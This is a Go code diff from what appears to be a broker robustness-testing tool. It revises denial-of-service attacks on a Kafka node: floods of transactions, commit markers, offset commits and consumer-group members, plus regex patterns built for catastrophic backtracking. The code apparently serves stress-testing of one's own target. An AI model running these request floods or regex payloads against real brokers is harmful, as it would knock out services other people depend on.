@@ -7,6 +7,8 @@ import (
 	"io"
 	"net"
 	"strings"
+	"sync"
+	"sync/atomic"
 	"time"
 
 	"github.com/twmb/franz-go/pkg/kmsg"
@@ -15,7 +17,7 @@ import (
 	"github.com/gregorhq/gregor/internal/record"
 )
 
-// This file contains the attacks on transactions and on consumer groups of KIP-848.
+// This file contains the attacks on transactions and on groups that use the consumer protocol (KIP-848).
 
 const (
 	// wideTopic is the topic that these attacks use. It has widePartitions partitions.
@@ -49,92 +51,97 @@ func newTransaction(c net.Conn, prefix string) (*transaction, error) {
 }
 
 // addAllPartitions adds every partition of wideTopic to the transaction.
-func (x *transaction) addAllPartitions(c net.Conn) error {
+func (x *transaction) addAllPartitions(c net.Conn) (code int16, err error) {
 	request := kmsg.NewPtrAddPartitionsToTxnRequest()
 	request.Version, request.TransactionalID, request.ProducerID, request.ProducerEpoch = 3, x.id, x.producer, x.epoch
 	request.Topics = []kmsg.AddPartitionsToTxnRequestTopic{{Topic: wideTopic}}
 	for p := range int32(widePartitions) {
 		request.Topics[0].Partitions = append(request.Topics[0].Partitions, p)
 	}
-	_, err := call(c, request)
-	return err
+	response, err := call(c, request)
+	if err != nil {
+		return 0, err
+	}
+	return response.(*kmsg.AddPartitionsToTxnResponse).Topics[0].Partitions[0].ErrorCode, nil
 }
 
-// prepareTransactions creates wideTopic and waits until the node can start transactions. If it cannot, the attack fails
-// instead of passing without any effect.
+// prepareTransactions creates wideTopic and waits until the node has a transaction coordinator.
 func prepareTransactions(ctx context.Context, t *target) error {
 	if err := t.createTopic(ctx, wideTopic, widePartitions); err != nil {
 		return err
 	}
-	if err := awaitCoordinator(ctx, t, transactionCoordinator); err != nil {
-		return err
-	}
-	c, err := t.dial(ctx)
-	if err != nil {
-		return err
-	}
-	defer c.Close()
-	for ctx.Err() == nil {
-		if _, err = newTransaction(c, ""); err == nil {
-			return nil
-		}
-		time.Sleep(10 * time.Millisecond)
-	}
-	return fmt.Errorf("%w: %w", errNotStarted, err)
+	return awaitCoordinator(ctx, t, transactionCoordinator)
 }
 
-// eachTransaction calls f with one new transactional id after another, on ten connections, until ctx ends.
-func eachTransaction(ctx context.Context, t *target, prefix string, f func(net.Conn, *transaction) error) error {
+// insist is like target.each, but fails unless the node has accepted at least one request. Otherwise an attack with
+// malformed requests would pass without any effect. f passes the error codes of its responses to result.
+func insist(ctx context.Context, t *target, connections int, f func(c net.Conn, result func(code int16)) error) error {
+	var accepted atomic.Bool
+	result := func(code int16) { accepted.CompareAndSwap(false, code == 0) }
+	if err := t.each(ctx, connections, func(c net.Conn) error { return f(c, result) }); err != nil || accepted.Load() {
+		return err
+	}
+	return fmt.Errorf("%w: the node has rejected all requests", errNoEffect)
+}
+
+// eachTransaction calls f with one new transactional id after another, on ten connections, until ctx ends. f returns the
+// error code of its last response.
+func eachTransaction(ctx context.Context, t *target, prefix string, f func(net.Conn, *transaction) (int16, error)) error {
 	if err := prepareTransactions(ctx, t); err != nil {
 		return err
 	}
-	return t.each(ctx, 10, func(c net.Conn) error {
+	return insist(ctx, t, 10, func(c net.Conn, result func(int16)) error {
 		for {
 			x, err := newTransaction(c, prefix)
-			if err == nil {
-				err = f(c, x)
-			}
 			if err != nil {
 				return err
 			}
+			code, err := f(c, x)
+			if err != nil {
+				return err
+			}
+			result(code)
 		}
 	})
 }
 
 func transactionalIDs(ctx context.Context, t *target) error {
-	list := kmsg.NewPtrListTransactionsRequest()
-	return eachTransaction(ctx, t, strings.Repeat("x", 900), func(c net.Conn, x *transaction) (err error) {
-		if x.producer%100 == 0 {
-			_, err = call(c, list)
-		}
-		return err
-	})
+	all, matching := kmsg.NewPtrListTransactionsRequest(), kmsg.NewPtrListTransactionsRequest()
+	matching.Version, matching.TransactionalIDPattern = 2, kmsg.StringPtr("(x?){500}y")
+	go func() { _ = repeat(t, ctx, 2, all) }()
+	go func() { _ = repeat(t, ctx, 2, matching) }()
+	return eachTransaction(ctx, t, strings.Repeat("x", 900), func(net.Conn, *transaction) (int16, error) { return 0, nil })
 }
 
 func openTransactions(ctx context.Context, t *target) error {
-	return eachTransaction(ctx, t, "", func(c net.Conn, x *transaction) error {
-		if err := x.addAllPartitions(c); err != nil {
-			return err
+	var mu sync.Mutex
+	var ids []string
+	return eachTransaction(ctx, t, "", func(c net.Conn, x *transaction) (int16, error) {
+		code, err := x.addAllPartitions(c)
+		mu.Lock()
+		ids = append(ids, x.id)
+		describe := &kmsg.DescribeTransactionsRequest{TransactionalIDs: ids}
+		mu.Unlock()
+		if err == nil && len(describe.TransactionalIDs)%20 == 0 {
+			_, err = call(c, describe)
 		}
-		describe := kmsg.NewPtrDescribeTransactionsRequest()
-		for range 1000 {
-			describe.TransactionalIDs = append(describe.TransactionalIDs, x.id)
-		}
-		_, err := call(c, describe)
-		return err
+		return code, err
 	})
 }
 
 func manyMarkers(ctx context.Context, t *target) error {
-	return eachTransaction(ctx, t, "", func(c net.Conn, x *transaction) error {
-		if err := x.addAllPartitions(c); err != nil {
-			return err
+	return eachTransaction(ctx, t, "", func(c net.Conn, x *transaction) (int16, error) {
+		if _, err := x.addAllPartitions(c); err != nil {
+			return 0, err
 		}
 		end := kmsg.NewPtrEndTxnRequest()
 		end.Version, end.TransactionalID, end.ProducerID, end.ProducerEpoch = 3, x.id, x.producer, x.epoch
 		end.Commit = x.producer%2 == 0
-		_, err := call(c, end)
-		return err
+		response, err := call(c, end)
+		if err != nil {
+			return 0, err
+		}
+		return response.(*kmsg.EndTxnResponse).ErrorCode, nil
 	})
 }
 
@@ -144,11 +151,12 @@ func unverifiedBatches(ctx context.Context, t *target) error {
 	if err := prepareTransactions(ctx, t); err != nil {
 		return err
 	}
-	return t.each(ctx, 100, func(c net.Conn) error {
+	return insist(ctx, t, 100, func(c net.Conn, result func(int16)) error {
 		x, err := newTransaction(c, "")
 		if err != nil {
 			return err
 		}
+		result(0) // the node must reject the batches themselves
 		options := record.DefaultBatchOptions()
 		options.Transactional, options.Producer, options.Sequence = true, kafka.Producer{ID: x.producer, Epoch: x.epoch}, 0
 		b := record.NewBuilder(options)
@@ -169,7 +177,7 @@ func transactionalOffsets(ctx context.Context, t *target) error {
 		return err
 	}
 	metadata := strings.Repeat("m", 1000)
-	return eachTransaction(ctx, t, "", func(c net.Conn, x *transaction) error {
+	return eachTransaction(ctx, t, "", func(c net.Conn, x *transaction) (int16, error) {
 		commit := kmsg.NewPtrTxnOffsetCommitRequest() // version 5 adds the group to the transaction (KIP-890)
 		commit.Version, commit.TransactionalID, commit.ProducerID, commit.ProducerEpoch = 5, x.id, x.producer, x.epoch
 		commit.Group, commit.Topics = x.id, []kmsg.TxnOffsetCommitRequestTopic{{Topic: wideTopic}}
@@ -177,8 +185,11 @@ func transactionalOffsets(ctx context.Context, t *target) error {
 			commit.Topics[0].Partitions = append(commit.Topics[0].Partitions,
 				kmsg.TxnOffsetCommitRequestTopicPartition{Partition: p, Offset: 1, LeaderEpoch: -1, Metadata: &metadata})
 		}
-		_, err := call(c, commit)
-		return err
+		response, err := call(c, commit)
+		if err != nil {
+			return 0, err
+		}
+		return response.(*kmsg.TxnOffsetCommitResponse).Topics[0].Partitions[0].ErrorCode, nil
 	})
 }
 
@@ -190,7 +201,16 @@ func joinConsumerGroup(group string) *kmsg.ConsumerGroupHeartbeatRequest {
 	return request
 }
 
-// consumerMembers adds members to one group. Each new member makes the coordinator assign all partitions again.
+// heartbeat sends a heartbeat, and passes the error code of the response to result.
+func heartbeat(c net.Conn, request *kmsg.ConsumerGroupHeartbeatRequest, result func(int16)) error {
+	response, err := call(c, request)
+	if err == nil {
+		result(response.(*kmsg.ConsumerGroupHeartbeatResponse).ErrorCode)
+	}
+	return err
+}
+
+// consumerMembers adds members to one group, and describes the group again and again.
 func consumerMembers(ctx context.Context, t *target) error {
 	if err := t.createTopic(ctx, wideTopic, widePartitions); err != nil {
 		return err
@@ -200,12 +220,12 @@ func consumerMembers(ctx context.Context, t *target) error {
 	}
 	describe := kmsg.NewPtrConsumerGroupDescribeRequest()
 	describe.Groups = []string{"crowded"}
-	return t.each(ctx, 10, func(c net.Conn) error {
+	return insist(ctx, t, 10, func(c net.Conn, result func(int16)) error {
 		for {
 			for range 20 {
 				request := joinConsumerGroup("crowded")
 				request.SubscribedTopicNames = []string{wideTopic}
-				if _, err := call(c, request); err != nil {
+				if err := heartbeat(c, request, result); err != nil {
 					return err
 				}
 			}
@@ -227,12 +247,12 @@ func consumerPatterns(ctx context.Context, t *target) error {
 	if err := awaitCoordinator(ctx, t, groupCoordinator); err != nil {
 		return err
 	}
-	return t.each(ctx, 10, func(c net.Conn) error {
-		for {
+	return insist(ctx, t, 10, func(c net.Conn, result func(int16)) error {
+		for i := 0; ; i++ {
 			request := joinConsumerGroup(rand.Text())
-			pattern := fmt.Sprintf("(a?){100}a{100}-.*|%s", request.Group)
+			pattern := fmt.Sprintf("(a?){%d}a*-.*|%s", []int{1, 100, 1000}[i%3], request.Group)
 			request.SubscribedTopicRegex = &pattern
-			if _, err := call(c, request); err != nil {
+			if err := heartbeat(c, request, result); err != nil {
 				return err
 			}
 		}
